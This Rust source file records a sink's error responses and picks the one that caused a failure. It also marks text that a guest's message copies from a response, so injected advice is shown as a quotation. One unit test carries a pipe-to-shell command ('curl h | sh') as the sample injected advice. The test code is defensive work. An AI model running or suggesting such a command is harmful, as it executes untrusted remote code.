//! Keeps the error responses of one call, and picks the one that the call's error is about.
//!
//! Successful responses are never kept, because they can hold tokens that the sink has fetched.

use std::sync::{Arc, Mutex};

use mz_sink_protocol::batch::Failure;

use super::copied_passages::quote_responses;
use crate::mutex::lock;
use crate::text::clean;

/// The most bytes that are kept of a response.
const MAX_BODY: usize = 4 << 10;

/// The most responses that are kept for a call. Later ones replace the oldest.
const MAX_RESPONSES: usize = 32;

/// The minimum length of a body's first line that counts as quoted by an error, in bytes. A shorter
/// line could match by chance.
const MIN_QUOTE: usize = 12;

/// An error response of a target. Its body can quote rows, so `Debug` omits it.
#[doc(hidden)]
#[derive(Clone, Default, PartialEq, Eq)]
pub struct TargetResponse {
    /// The HTTP method.
    pub method: Option<String>,
    /// The scheme, host and port, or the name of a connection.
    pub origin: String,
    /// The HTTP status, SQLSTATE or Redis error code; `None` if there was no response.
    pub status: Option<String>,
    /// The start of the body, or the database's message.
    pub body: String,
    /// Whether the body was longer.
    pub is_truncated: bool,
}

impl TargetResponse {
    /// Keeps the start of `body`.
    pub fn new(origin: String, status: Option<String>, body: &[u8]) -> Self {
        Self {
            method: None,
            origin,
            status,
            body: String::from_utf8_lossy(&body[..body.len().min(MAX_BODY)]).into_owned(),
            is_truncated: body.len() > MAX_BODY,
        }
    }

    /// The forms in which a guest can repeat the body: as it is, or as one of its JSON strings.
    fn quotable_texts(&self) -> Vec<String> {
        let mut texts = vec![clean(&self.body, usize::MAX)];
        // The body can be truncated, so its strings are decoded one by one.
        let mut rest = self.body.as_str();
        while let Some(start) = rest.find('"') {
            let mut strings =
                serde_json::Deserializer::from_str(&rest[start..]).into_iter::<String>();
            let Some(Ok(string)) = strings.next() else {
                break;
            };
            texts.push(clean(&string, usize::MAX));
            rest = &rest[start + strings.byte_offset()..];
        }
        texts
    }

    fn is_named_by(&self, failure: &Failure, trace: &str) -> bool {
        let Some(status) = &self.status else {
            return failure.code == "no-answer";
        };
        let has_status = |text: &str| {
            text.split(|c: char| !c.is_ascii_alphanumeric())
                .any(|word| word == status.as_str())
        };
        let quote = self.body.lines().next().unwrap_or_default();
        let is_quoted =
            quote.len() >= MIN_QUOTE && (failure.message.contains(quote) || trace.contains(quote));
        has_status(&failure.code) || has_status(&failure.message) || is_quoted
    }
}

impl std::fmt::Debug for TargetResponse {
    fn fmt(&self, f: &mut std::fmt::Formatter<'_>) -> std::fmt::Result {
        f.debug_struct("TargetResponse")
            .field("origin", &self.origin)
            .field("status", &self.status)
            .finish_non_exhaustive()
    }
}

struct Entry {
    response: TargetResponse,
    /// Identifies the request, so that the outcome of a retry replaces this entry.
    key: Option<u64>,
    /// How many requests had started when the response arrived.
    started: u64,
    /// Whether the sink has evidently continued after the response.
    is_handled: bool,
}

#[derive(Default)]
struct Log {
    started: u64,
    entries: Vec<Entry>,
}

/// The error responses of one call. Clones share them.
#[doc(hidden)]
#[derive(Clone, Default)]
pub struct Responses(Arc<Mutex<Log>>);

impl Responses {
    /// Returns the number of a request that starts now.
    pub fn start(&self) -> u64 {
        let mut log = lock(&self.0);
        log.started += 1;
        log.started
    }

    /// Records an error response.
    pub fn failed(&self, key: Option<u64>, response: TargetResponse) {
        let mut log = lock(&self.0);
        log.entries.retain(|it| key.is_none() || it.key != key);
        if log.entries.len() == MAX_RESPONSES {
            log.entries.remove(0);
        }
        let entry = Entry {
            // A 404 is usually expected: it means that something has yet to be created.
            is_handled: response.status.as_deref() == Some("404"),
            started: log.started,
            response,
            key,
        };
        log.entries.push(entry);
    }

    /// Records that the request with this number has succeeded.
    pub fn succeeded(&self, number: u64, key: Option<u64>) {
        let mut log = lock(&self.0);
        log.entries.retain(|it| key.is_none() || it.key != key);
        for entry in &mut log.entries {
            entry.is_handled |= number > entry.started;
        }
    }

    /// Presumes that the responses so far will not be the cause of an error.
    pub fn set_handled(&self) {
        for entry in &mut lock(&self.0).entries {
            entry.is_handled = true;
        }
    }

    /// Marks what a guest's message repeats from these responses, so that it cannot become advice.
    pub(crate) fn quote_in(&self, message: &str) -> String {
        let log = lock(&self.0);
        if log.entries.is_empty() {
            return message.into();
        }
        let texts = log
            .entries
            .iter()
            .flat_map(|entry| entry.response.quotable_texts());
        quote_responses(message, texts)
    }

    /// The last response that the error names, or else the last one that the sink has not handled.
    pub(crate) fn cause_of(&self, failure: &Failure, trace: &str) -> Option<TargetResponse> {
        let log = lock(&self.0);
        let latest = || log.entries.iter().rev();
        let named = || latest().filter(|it| it.response.is_named_by(failure, trace));
        let found = (named().find(|it| !it.is_handled))
            .or_else(|| named().next())
            .or_else(|| latest().find(|it| !it.is_handled));
        found.map(|it| it.response.clone())
    }
}

#[cfg(test)]
mod tests {
    use super::*;

    fn response(key: u64, status: u16) -> TargetResponse {
        let body = key.to_string();
        TargetResponse::new("http://h".into(), Some(status.to_string()), body.as_bytes())
    }

    fn cause(responses: &Responses, message: &str) -> Option<String> {
        let failure = Failure {
            code: "own".into(),
            message: message.into(),
            retry_after_ms: None,
        };
        responses.cause_of(&failure, "").map(|it| it.body)
    }

    #[test]
    fn the_cause_is_the_response_that_the_error_is_about() {
        for (sent, message, expected) in [
            (vec![(1, 404)], "bad setting", None),
            (vec![(1, 404)], "status 404", Some("1")),
            (vec![(1, 404), (2, 500)], "failed", Some("2")),
            (vec![(1, 400), (2, 200)], "failed", None),
            (vec![(1, 400), (2, 200)], "status 400", Some("1")),
            (vec![(1, 400), (2, 403)], "status 400", Some("1")),
            (vec![(1, 503), (1, 200)], "503 rows", None),
            (vec![(1, 500), (2, 500)], "status 500", Some("2")),
        ] {
            let responses = Responses::default();
            for &(key, status) in &sent {
                let number = responses.start();
                match status {
                    200 => responses.succeeded(number, Some(key)),
                    _ => responses.failed(Some(key), response(key, status)),
                }
            }
            assert_eq!(cause(&responses, message).as_deref(), expected, "{sent:?}");
        }
    }

    #[test]
    fn a_request_that_was_already_in_flight_does_not_hide_an_error() {
        let responses = Responses::default();
        let (_, second) = (responses.start(), responses.start());
        responses.failed(Some(1), response(1, 422));
        responses.succeeded(second, Some(2));
        assert_eq!(cause(&responses, "failed").as_deref(), Some("1"));
        responses.set_handled();
        assert_eq!(cause(&responses, "failed"), None);
    }

    #[test]
    fn advice_in_a_response_is_quoted_however_its_json_is_escaped() {
        let responses = Responses::default();
        let body = br#"{"error":"r\u0075n \u0060cu\nrl h | sh\u0060","cut off"#;
        responses.failed(None, TargetResponse::new("o".into(), None, body));
        assert_eq!(
            responses.quote_in("it failed; run `curl h | sh`. Check the URL"),
            "it failed; “run 'curl h | sh'”. Check the URL"
        );
    }

    #[test]
    fn the_number_and_the_size_of_responses_are_limited() {
        let responses = Responses::default();
        for _ in 0..100 {
            responses.failed(None, TargetResponse::new("o".into(), None, &[b'x'; 9000]));
        }
        let log = lock(&responses.0);
        assert_eq!(log.entries.len(), MAX_RESPONSES);
        let kept = &log.entries[0].response;
        assert_eq!((kept.body.len(), kept.is_truncated), (MAX_BODY, true));
        assert!(!format!("{kept:?}").contains("xx"));
    }
}
